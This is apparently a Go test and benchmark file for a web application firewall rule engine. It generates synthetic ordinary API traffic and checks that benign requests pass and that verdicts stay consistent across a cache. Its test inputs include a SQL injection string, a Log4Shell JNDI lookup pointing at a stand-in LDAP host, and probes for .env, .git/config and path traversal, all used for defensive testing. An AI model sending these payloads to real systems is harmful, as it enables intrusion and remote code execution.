package crs

import (
	"encoding/base64"
	"fmt"
	"math/rand/v2"
	"net/http"
	"net/url"
	"slices"
	"strings"
	"testing"
	"time"

	"sluice/internal/testkit/long"
)

// day generates the requests of an ordinary day: the same fields and names, with values that never come again.
type day struct {
	*rand.Rand
	tokens []string
}

func newDay(seed uint64) *day {
	d := &day{Rand: rand.New(rand.NewPCG(seed, 0))}
	random := rand.NewChaCha8([32]byte{})
	for range 3000 {
		b := make([]byte, 360)
		_, _ = random.Read(b)
		claims := base64.RawURLEncoding.EncodeToString(b[:104])
		signature := base64.RawURLEncoding.EncodeToString(b[104:])
		d.tokens = append(d.tokens, "Bearer eyJhbGciOiJSUzI1NiIsInR5cCI6IkpXVCJ9."+claims+"."+signature)
	}
	return d
}

var dayWords = strings.Fields("order invoice please deliver the parcel to our office before noon and call reception " +
	"thanks blue large second floor quarterly report draft from with we it's don't Monday Anna would like two of them")

func (d *day) word() string { return dayWords[d.IntN(len(dayWords))] }

func (d *day) prose(words int) string {
	var b strings.Builder
	for range words - 1 {
		b.WriteString(d.word())
		b.WriteString([]string{", ", ". ", " ", " ", " ", " ", " ", " ", " ", " "}[d.IntN(10)])
	}
	return b.String() + d.word() + "."
}

func (d *day) uuid() string {
	s := fmt.Sprintf("%016x%016x", d.Uint64(), d.Uint64())
	return s[:8] + "-" + s[8:12] + "-" + s[12:16] + "-" + s[16:20] + "-" + s[20:]
}

func (d *day) date() string {
	return time.Unix(1_770_000_000+d.Int64N(1e8), 0).UTC().Format(time.RFC3339)
}

func (d *day) email() string { return fmt.Sprintf("anna.u%d@example.com", d.IntN(1e6)) }

func (d *day) request(target, body string) *Request {
	r := get(target)
	r.Header.Set("Authorization", d.tokens[d.IntN(len(d.tokens))])
	if body != "" {
		r.Method = http.MethodPost
		r.give(typeJSON, body)
	}
	return r
}

// dayKinds are the kinds of its requests.
var dayKinds = []struct {
	name string
	next func(*day) *Request
}{
	{"item", func(d *day) *Request {
		return d.request(fmt.Sprintf("/api/items/%x?page=%d&q=%s", d.Uint64(), d.IntN(500), dayWords[d.IntN(22)]), "")
	}},
	{"search", func(d *day) *Request {
		query := url.Values{
			"since": {d.date()}, "owner": {d.email()}, "q": {d.word() + " " + d.word()}, "limit": {"50"},
		}
		r := d.request("/api/v2/projects/"+d.uuid()+"/tasks?"+query.Encode(), "")
		r.Header.Set("X-Request-Id", d.uuid())
		return r
	}},
	{"order", func(d *day) *Request {
		return d.request("/api/orders", fmt.Sprintf(
			`{"id":"%x","email":%q,"note":%q,"lines":[{"sku":"A-%d","n":%d},{"sku":"B-%d","n":1}]}`,
			d.Uint64(), d.email(), d.prose(30), d.IntN(1e5), d.IntN(9), d.IntN(1e5)))
	}},
	{"event", func(d *day) *Request {
		return d.request("/api/projects/"+d.uuid()+"/events", fmt.Sprintf(
			`{"event_id":%q,"at":%q,"data":{"title":%q,"url":"https://shop.example.com/p/%d?ref=%x","amount":%d.%02d,`+
				`"customer":{"id":%d,"email":%q,"phone":"+41 31 %d"},"tags":["new","paid"]}}`,
			d.uuid(), d.date(), d.prose(4), d.IntN(1e6), d.Uint32(), d.IntN(1e3), d.IntN(100), d.IntN(1e9), d.email(),
			d.IntN(1e7)))
	}},
}

// New ids, dates, addresses and sentences are decided by the prefilter.
func TestAnOrdinaryDayNeedsNoEngine(t *testing.T) {
	e := ruleSetOf(t, Profile{Paranoia: 1, Second: true})
	set := &Settings{Threshold: 5, Limits: DefaultLimits, Gate: ClosedGate}
	d := newDay(2)
	for _, kind := range dayKinds {
		for range 500 / sample(10) {
			r := kind.next(d)
			if v := e.Inspect(r, set); v.Refused {
				t.Fatalf("%s %s: %+v", r.Target, r.Body, v)
			}
		}
	}
	if v := e.Inspect(get("/?id=1%27%20OR%201=1--"), set); !v.Overload || v.Engine {
		t.Errorf("an attack at a closed gate: %+v", v)
	}
}

// Invariant 2 for what the cache knows of heads. Few parts are combined in many ways, so each of them, and each set of
// conditions that they fulfil, is known from other requests.
func TestKnownPartsOfAHeadAreJudgedAnewInEachRequest(t *testing.T) {
	long.Test(t)
	g := rand.New(rand.NewPCG(1, 2))
	pick := func(usual string, others ...string) string {
		if g.IntN(4) > 0 {
			return usual
		}
		return others[g.IntN(len(others))]
	}
	const attack = "${jndi:ldap://a.example/x}"
	for _, p := range []Profile{{Paranoia: 1, Second: true}, {Paranoia: 1, Web: true}} {
		e, total, found := ruleSetOf(t, p), 400/sample(10), 0
		for range total {
			path := pick("/a", "/.env", "/a/.git/config", "/a.bak", "/a%00", "/%2e%2e/a")
			r := get(path + pick("", "?a", "?/.env", "#a"))
			r.Method, r.Proto = pick("GET", "POST", "HEAD", "TRACE"), pick("HTTP/1.1", "HTTP/1.0", "HTTP/0.8")
			r.Host = pick("api.example.com", "192.0.2.7", "")
			for range g.IntN(3) {
				name := pick("X-Note", "Content-Length", "Content-Type", "Transfer-Encoding", "Range", "Proxy",
					"User-Agent")
				r.Header.Add(name, pick("1", "0", "", "sqlmap", "bytes=9-1", "chunked", typeJSON, attack))
			}
			r.Header.Del(pick("X-None", "Accept", "User-Agent"))
			whole, first := same(t, e, "combined", r)
			for range 2 { // its line is known now, and then its head
				again := e.Inspect(r, &Settings{Threshold: 5, Limits: wideLimits})
				if !slices.Equal(ids(again), ids(whole)) || again.Refused != first.Refused {
					t.Fatalf("%+v: %v when it comes again, want %v", r, ids(again), ids(whole))
				}
			}
			found += min(1, len(whole.Findings))
		}
		if found < total/10 || found == total {
			t.Errorf("rules match %d of %d requests", found, total)
		}
	}
}

// BenchmarkDay measures requests with new values. At some hundred requests a second, other work has emptied the
// processor's caches between two of them. The rows "cold" do that by writing to 4 MiB.
func BenchmarkDay(b *testing.B) {
	e := ruleSetOf(b, Profile{Paranoia: 1, Second: true})
	set := &Settings{Threshold: 5, Limits: DefaultLimits}
	d := newDay(1)
	for _, kind := range dayKinds {
		for _, caches := range []struct {
			name  string
			other []byte
		}{{"warm", nil}, {"cold", make([]byte, 4<<20)}} {
			b.Run(kind.name+"/"+caches.name, func(b *testing.B) {
				for range 6000 { // the tokens have been seen, and the automata have their states
					e.Inspect(kind.next(d), set)
				}
				var took []time.Duration
				engine := 0
				for b.Loop() {
					for i := 0; i < len(caches.other); i += 64 {
						caches.other[i]++
					}
					r := kind.next(d)
					begin := time.Now()
					v := e.Inspect(r, set)
					took = append(took, time.Since(begin))
					if v.Engine {
						engine++
					}
				}
				slices.Sort(took)
				b.ReportMetric(0, "ns/op") // most of that is spent between the inspections
				b.ReportMetric(float64(took[len(took)/2]), "p50-ns")
				b.ReportMetric(float64(took[len(took)*99/100]), "p99-ns")
				b.ReportMetric(float64(engine)/float64(b.N), "engine")
			})
		}
	}
}
